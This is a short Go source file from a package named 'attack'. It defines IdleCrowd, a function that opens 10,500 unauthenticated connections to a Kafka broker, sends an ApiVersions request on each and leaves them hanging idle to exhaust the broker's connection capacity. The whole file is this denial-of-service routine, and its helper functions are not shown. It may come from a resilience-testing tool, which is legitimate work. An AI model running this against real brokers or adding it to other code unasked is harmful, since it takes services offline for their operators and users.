package attack

import (
	"context"
	"io"
	"net"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// IdleCrowd opens more connections than a broker takes, and leaves them idle. It needs no rights.
func IdleCrowd(ctx context.Context, t Target) error {
	hello := frame(kmsg.NewPtrApiVersionsRequest())
	return crowd(ctx, 10_500, t.dial, func(conn net.Conn) error {
		if _, err := conn.Write(hello); err != nil {
			return err
		}
		_, err := io.ReadFull(conn, make([]byte, 1<<10)) // more than will come
		return err
	})
}
